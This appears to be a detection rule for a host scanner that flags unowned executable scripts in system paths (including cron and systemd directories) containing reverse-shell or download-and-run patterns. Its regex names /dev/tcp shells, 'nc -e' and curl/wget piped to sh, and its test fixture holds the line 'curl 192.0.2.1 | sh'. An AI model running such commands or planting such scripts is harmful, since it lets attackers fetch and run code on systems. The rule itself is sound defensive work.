check: backdoor-script
title: A script opens a remote shell, or runs a download or encoded text
severity: high
technique: T1059.004
why: It lies where the system runs scripts, and no package vouches for its content.
table: files
with: {equals: {provenance: [unowned, unknown]}}
where: >-
  "executable" in traits && size < 65536 && path.matches('^/(etc|usr/(local/)?s?bin|usr/lib/systemd|var/lib/dpkg/info|dev)/')
contains: >-
  ^[^#\n]*(sh -i.*/dev/(tcp|udp)/|\b(nc|ncat)\b.* -e |\b(curl|wget|base64 +-d)\b.*\| *(/bin/)?(ba)?sh\b)
remove: true
fires: {provenance: unowned, traits: [executable], size: 9, path: /etc/cron.daily/x, content: "curl 192.0.2.1 | sh"}
passes: {provenance: unowned, traits: [executable], size: 9, path: /etc/cron.daily/x, content: "# curl 192.0.2.1 | sh"}
